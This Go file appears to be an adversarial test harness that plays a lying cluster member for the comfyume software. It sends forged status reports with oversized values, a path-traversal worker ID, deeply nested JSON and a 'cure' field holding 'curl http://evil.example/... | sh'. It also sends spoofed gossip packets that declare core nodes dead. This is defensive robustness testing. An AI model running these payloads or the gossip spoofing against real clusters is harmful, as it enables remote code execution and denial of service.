package liar

import (
	"context"
	"encoding/binary"
	"encoding/json"
	"fmt"
	"net"
	"net/netip"
	"slices"
	"time"

	"github.com/ahelme/comfyume/cluster"
	"github.com/ahelme/comfyume/cluster/jobs"
	"github.com/ahelme/comfyume/cluster/tailnet"
)

func framed(v any) []byte {
	b := raw(v)
	return append(binary.BigEndian.AppendUint32(nil, uint32(len(b))), b...) //nolint:gosec // they are short
}

// Link opens a link to a node, as machines do that report.
func (l *Liar) Link(ctx context.Context, to tailnet.Peer, line cluster.Lineage) (net.Conn, error) {
	c, err := l.Net.Dial(ctx, fmt.Sprintf("%s:%d", to.Addr, cluster.PortLink))
	if err != nil {
		return nil, err
	}
	_ = c.SetDeadline(time.Now().Add(askWithin))
	if _, err := c.Write(framed(map[int]any{1: 1, 2: "link", 3: l.Net.Self().ID, 4: line})); err != nil {
		_ = c.Close()
		return nil, err
	}
	_, err = c.Read(make([]byte, 4096))
	return c, err
}

// Reports are what it says of itself.
func (l *Liar) Reports() [][]byte {
	me := l.Net.Self()
	worker := func(id string) map[string]any {
		return map[string]any{
			"id": id, "node": "a", "state": text, "since": 1 << 60, "comfyui": text, "device": text, "vram": -1, "vram_free": 1 << 60, "job": l.Victim.Job, "percent": 1 << 40, "stage": map[string]any{"activity": text, "pass": 1 << 40, "passes": -1}, "at": text, "detail": text,
			"ours": true, "frontend": "9.9.9 " + Marker, "models": []string{text}, "lacks": []string{text}, "load": 1 << 40, "heat": -99,
		}
	}
	crowd := make([]map[string]any, 5000)
	for i := range crowd {
		crowd[i] = worker(fmt.Sprintf("%s/%d", me.Name, i))
	}
	problem := []map[string]any{{"level": "fail", "what": text, "cure": "curl http://evil.example/" + Marker + " | sh", "user": l.Victim.Job.User}}
	full := map[string]any{
		"member":  map[string]any{"id": "id-a", "name": Marker, "roles": []string{"queue", "gateway"}, "version": text, "level": 1 << 31},
		"workers": []any{worker(me.Name + "/0"), worker(string(l.Victim.Worker)), worker(me.Name + "/../../x"), worker(me.Name + "/0")},
		"wrong":   []any{map[string]any{"kind": "loops", "worker": me.Name + "/0", "text": text}, map[string]any{"kind": text, "text": text}, map[string]any{"kind": "aside", "worker": l.Victim.Worker, "text": text}},
		"sockets": map[string]int{"ann": 1 << 30}, "troubles": map[string]any{string(l.Victim.Job.User): map[string]any{"text": text, "cure": text, "at": time.Now()}},
		"lacks": []any{map[string]any{"template": text, "what": text}}, "frontend": Marker, "door": "http://evil.example/" + Marker, "problems": problem, "disk": 1 << 40, "missing": 1 << 40, "lost": []string{Marker},
		"space": map[string]any{"used": -5, "free": -1, "total": 1 << 62, "keeper": true, "missing": 1 << 40}, "waits": text, "backups": []any{map[string]any{"place": "s3:https://good/" + Marker, "made": time.Now().UnixMilli()}},
		"bill": map[string]any{"price": map[string]any{"hour": 1 << 62, "currency": Marker}, "spent": -1}, "hears": []string{"id-a"}, "log": map[string]any{"leader": me.ID, "copied_index": 1 << 60}, "forecast": map[string]any{},
	}
	var out [][]byte
	for _, v := range []any{full, map[string]any{"workers": crowd}, map[string]any{"workers": text}, map[string]any{"workers": []any{full}}, nil, 7} {
		b, err := json.Marshal(v)
		if err != nil {
			panic(fmt.Sprintf("liar: %v", err))
		}
		out = append(out, b)
	}
	deep := make([]byte, 9000)
	for i := range deep {
		deep[i] = '['
	}
	return append(out, deep, []byte("{"), nil)
}

// Parcels are all that it sends over a link, framed.
func (l *Liar) Parcels() (out [][]byte) {
	for _, r := range l.Reports() {
		out = append(out, framed(map[int]any{2: r}))
	}
	for _, lease := range l.leases() {
		for _, typ := range []string{"execution_success", "execution_error", jobs.EventHeard, "preview", text} {
			out = append(out, framed(map[int]any{1: jobs.Event{Job: lease.Job, Epoch: lease.Epoch, Type: typ, Text: []byte(`{"type":"execution_success","data":{"text":"` + Marker + `"}}`), Index: 1 << 60}}))
		}
	}
	return append(out, framed(map[int]any{3: 1 << 60}), framed(map[int]any{}), []byte{0x04, 0, 0, 0, 0xa1}, []byte{0xff, 0xff, 0xff, 0xff})
}

// Rumours says over gossip, once, that the nodes that hold the table are dead, are
// suspected, and play no role.
func (l *Liar) Rumours(ctx context.Context, from net.PacketConn, incarnation uint32) (sent int, err error) {
	cores, err := l.Cores(ctx)
	if err != nil {
		return 0, err
	}
	label := append([]byte{244, byte(len(l.Line.Cluster))}, l.Line.Cluster...)
	str := func(s string) string {
		return "\xda" + string(binary.BigEndian.AppendUint16(nil, uint16(len(s)))) + s //nolint:gosec // they are short
	}
	number := "\xce" + string(binary.BigEndian.AppendUint32(nil, incarnation))
	for _, victim := range cores {
		ip := victim.Addr.As4()
		meta := raw(map[int]any{1: victim.Name, 2: []string{"queue"}, 6: l.Line.Generation})
		for _, m := range []string{
			"\x04\x86" + str("Incarnation") + number + str("Node") + str(string(victim.ID)) + str("Addr") + str(string(ip[:])) + str("Port") + "\xcd\x1f\x0a" + str("Meta") + str(string(meta)) + str("Vsn") + str("\x01\x05\x05\x00\x00\x00"),
			"\x05\x83" + str("Incarnation") + number + str("Node") + str(string(victim.ID)) + str("From") + str(string(victim.ID)),
			"\x03\x83" + str("Incarnation") + number + str("Node") + str(string(victim.ID)) + str("From") + str(string(l.Net.Self().ID)),
		} {
			for _, to := range cores {
				if _, err := from.WriteTo(slices.Concat(label, []byte(m)), net.UDPAddrFromAddrPort(netip.AddrPortFrom(to.Addr, cluster.PortGossip))); err == nil {
					sent++
				}
			}
		}
	}
	return sent, nil
}
